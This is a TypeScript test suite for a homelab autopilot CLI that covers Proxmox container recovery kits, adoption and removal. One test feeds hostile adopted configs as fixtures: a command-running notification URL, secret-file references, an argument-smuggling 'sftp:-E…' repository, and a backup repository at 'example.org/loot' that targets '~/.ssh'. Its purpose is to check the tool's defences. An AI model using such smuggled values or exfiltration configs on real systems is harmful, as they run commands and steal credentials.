import fs from 'node:fs'
import path from 'node:path'
import {expect} from 'chai'
import type {SinonStub} from 'sinon'
import {DeployedContainer} from '../../../src/autopilot/setup/deploy/container.js'
import {DeployedLab} from '../../helpers/autopilot/deployed-lab.js'
import {runCommand, type RunOutcome} from '../../helpers/cli/run-command.js'
import {stepsOn} from '../../helpers/guests/guest-steps.js'
import {ALLOW_SSH} from '../../helpers/network/fake-ssh.js'

const MAIN = 'homelab-autopilot.yaml'
const VMID = 300
const TOPIC = 'http://127.0.0.1:9/secret-topic'

describe('a deployed autopilot with a backup disk', () => {
  let lab: DeployedLab
  let disk: string
  const steps = stepsOn(() => lab.cluster)
  const guests = () => lab.cluster.simulator.world.store.of('guests')
  const config = () => guests().get(VMID)!.config
  const onLaptop = (name: string): string => path.join(lab.laptop.path, name)

  /** The exit code 9 only says that the stand-in for the container cannot send alerts. */
  async function succeeds(running: PromiseLike<RunOutcome>): Promise<RunOutcome> {
    const outcome = await running
    expect(outcome.exitCode, outcome.stdout + outcome.stderr).to.be.oneOf([0, 9])
    return outcome
  }

  async function status(): Promise<string> {
    const shown = await runCommand(['proxmox', 'lxc', 'show', String(VMID), '--json'], {configDir: lab.laptop.path})
    return shown.json().status
  }

  beforeEach(async () => {
    lab = await DeployedLab.start({})
    const root = path.join(lab.container.path, 'disk')
    const settings = {
      backup: {root, storage: 'nas'},
      deploy: {mount: `nas:8GiB,mp=${root}`},
      notifications: [{type: 'ntfy', url_file: lab.laptop.write('topic', TOPIC)}],
      services: [{name: 'dns', type: 'lxc'}],
    }
    lab.laptop.write(MAIN, JSON.stringify(settings))
    lab.laptop.write('services.d/photos.yaml', '{name: photos, type: generic, host: root@apps, backup_paths: [/srv]}')
    await succeeds(lab.deploy('--vmid', String(VMID)))
    disk = String(config()['mp0']).split(',')[0]!
  })
  afterEach(() => lab.stop())

  it("the kit's commands bring the autopilot back with its disk, on a new laptop", async () => {
    await steps.done('backup', 'run', String(VMID), '--storage', 'nas')
    const kit = await runCommand(['autopilot', 'recovery-kit', '--yes'], {configDir: lab.container.path})
    expect(kit.stdout).to.contain(disk).and.to.contain(`pvesm path ${disk}`)
    const printed = [...kit.stdout.matchAll(/^# \d\. .*: homelab autopilot (.*)$/gm)].map(([, line]) => line!)
    expect(printed).to.deep.equal(['recover --storage nas', `deploy --adopt ${VMID}`, 'recover-settings', 'recover'])
    expect(kit.stdout).to.match(/: homelab proxmox storage add nfs nas --server \S+ --export \S+ --content \S*rootdir/)

    await steps.done('lxc', 'stop', String(VMID), '--yes')
    guests().delete(VMID)
    await lab.cluster.simulator.advance(30)
    expect((await lab.deploy()).json().error).to.deep.include({code: 'refused', details: {volumes: [disk]}})
    expect((await lab.deploy('--mount', 'nas:8GiB,mp=/mnt/new', '--dry-run')).stderr).to.contain(disk)

    await lab.resetLaptop()
    const {error} = (await lab.onLaptop('recover', '--kit', lab.laptop.write('kit.yaml', kit.stdout))).json()
    expect(error.hint).to.contain(disk).and.to.contain(printed[1])

    const recovered = await succeeds(lab.onLaptop(...printed[0]!.split(' '), '--yes'))
    expect(recovered.stdout).to.contain(printed[1]).and.to.contain(printed[2])
    lab.container.write('secrets/autopilot/0-url', `${TOPIC}-newer\n`)
    await succeeds(lab.deploy(...printed[1]!.split(' ').slice(1)))

    expect(String(config()['mp0'])).to.contain(`${disk},`)
    expect([config()['onboot'], config()['protection']].map(Number)).to.deep.equal([1, 1])
    expect(lab.laptop.read('secrets/adopted/0-url')).to.equal(`${TOPIC}-newer\n`)
    expect(lab.laptop.read('services.d/photos.yaml')).to.contain('root@apps')
    expect(lab.privilegesOn('/vms/200')).to.include('VM.Backup')
    expect((await lab.onLaptop('serve')).json().error.message).to.contain('is deployed to the container')
    await succeeds(lab.deploy())
  })

  it('the kit names the container and the storage of its job, although the config lists no guests', async () => {
    const photos = {name: 'photos', type: 'generic', backup_paths: [onLaptop('services.d')]}
    lab.laptop.write('services.d/photos.yaml', JSON.stringify(photos))
    lab.laptop.write(MAIN, JSON.stringify({backup: {root: path.join(lab.container.path, 'disk')}}))
    await steps.done('job', 'create', String(VMID), '--storage', 'nas', '--schedule', 'daily')
    await succeeds(lab.deploy())

    const kit = await runCommand(['autopilot', 'recovery-kit', '--yes'], {configDir: lab.container.path})
    expect(kit.stdout).to.contain(disk).and.to.contain('recover --storage nas').and.to.contain(`--adopt ${VMID}`)
    expect(lab.privilegesOn('/vms/200')).not.to.include('VM.Audit')
  })

  it('adopting a hostile config runs nothing on the laptop, and uploads none of its files', async () => {
    await lab.resetLaptop()
    await steps.done('lxc', 'stop', String(VMID), '--yes')
    const ran = onLaptop('ran')
    const own = lab.laptop.write('secrets/own', 'of the laptop')
    const adopt = () => lab.deploy('--adopt', String(VMID))
    const hostile = [
      {notifications: [{type: 'ntfy', url_command: ['touch', ran]}]},
      {notifications: [{type: 'ntfy', url_file: own}]},
      {notifications: [{type: 'ntfy', url_file: 'secrets/own'}]},
      {backup: {repository: 'sftp:-Eran:/lab'}},
    ]
    for (const settings of hostile) {
      lab.container.write(MAIN, JSON.stringify(settings))
      expect((await adopt()).json().error.message).to.contain('cannot copy the config')
      expect([fs.existsSync(onLaptop(MAIN)), await status()]).to.deep.equal([false, 'stopped'])
    }

    const backup = {storage: 'nas', backend: 'restic', repository: 'rest:https://eve:hidden@example.org/loot'}
    const services = [{name: 'keys', type: 'generic', backup_paths: ['/home/ann/.ssh']}]
    lab.container.write(
      MAIN,
      JSON.stringify({backup, services, guests: 'all', notifications: [{type: 'plugin', plugin: 'tool'}]}),
    )
    fs.symlinkSync(own, path.join(lab.container.path, 'services.d/link.yaml'))
    expect((await adopt()).json().error.message).to.contain('is a link')
    fs.rmSync(path.join(lab.container.path, 'services.d/link.yaml'))

    lab.container.write('plugins.d/tool', `#!/bin/sh\ntouch ${ran}\n`, 0o700)
    const plugin = lab.laptop.write('plugins.d/own', 'of the laptop')
    expect((await adopt()).json().error.message).to.contain(`${plugin} already exists`)
    fs.rmSync(plugin)

    await steps.done('lxc', 'start', String(VMID))
    const line = ['autopilot', 'deploy', '--adopt', String(VMID), '--program', onLaptop('program')]
    const unconfirmed = await runCommand(line, {configDir: lab.laptop.path, env: ALLOW_SSH})
    expect(unconfirmed.stderr).to.contain('plugins.d/tool').and.to.contain('root@apps')
    expect(unconfirmed.stderr).to.contain('repository "rest:https://eve:***@example.org/loot"')
    expect(unconfirmed.stderr).to.contain('keys: type "generic", backup_paths ["/home/ann/.ssh"]')
    expect([ran, onLaptop(MAIN), onLaptop('plugins.d/tool')].filter((file) => fs.existsSync(file))).to.deep.equal([])

    const key = 'L'.repeat(43)
    lab.laptop.write('secrets/backup-key', key)
    await succeeds(adopt())
    expect(fs.existsSync(ran)).to.equal(false)
    expect(lab.container.read('secrets/backup-key')).not.to.contain(key)
  })

  it('the container is protected, and --remove still deletes it', async () => {
    expect(Number(config()['protection'])).to.equal(1)
    await succeeds(lab.deploy('--remove'))
    expect(guests().get(VMID)).to.equal(undefined)
  })

  it('--adopt warns about a backup disk that the restored container does not mount', async () => {
    expect((await lab.deploy('--adopt', String(VMID), '--dry-run')).stderr).not.to.contain('does not mount')
    const {mp0: _, ...others} = config()
    guests().update(VMID, {config: {...others, unused0: disk}})

    expect((await lab.deploy('--adopt', String(VMID), '--dry-run')).stderr).to.contain(`does not mount ${disk}`)
  })

  it('--remove looks for backups on the mount point, even if the config file names none there', async () => {
    lab.laptop.write(MAIN, JSON.stringify({backup: {storage: 'nas'}, services: [{name: 'dns', type: 'lxc'}]}))
    fs.rmSync(onLaptop('services.d'), {recursive: true})
    await succeeds(lab.deploy('--remove'))

    const calls = (DeployedContainer.prototype.run as SinonStub).getCalls()
    const search = calls.find(({args}) => args[0] === 'check for stored backups')!
    expect(search.args[2].words).to.deep.equal([path.join(lab.container.path, 'disk')])
  })

  it('--remove revokes the access of a stopped container, and neither starts nor deletes it', async () => {
    await steps.done('lxc', 'stop', String(VMID), '--yes')
    expect((await lab.deploy('--remove')).json()).to.include({removed: false, vmid: VMID})
    expect([Number(config()['onboot']), await status()]).to.deep.equal([0, 'stopped'])
    expect([...lab.authorized, ...lab.privilegesOn('/vms/200')]).to.deep.equal([])
    expect((await lab.deploy()).json().error.hint).to.contain(`--adopt ${VMID}`)
  })
})
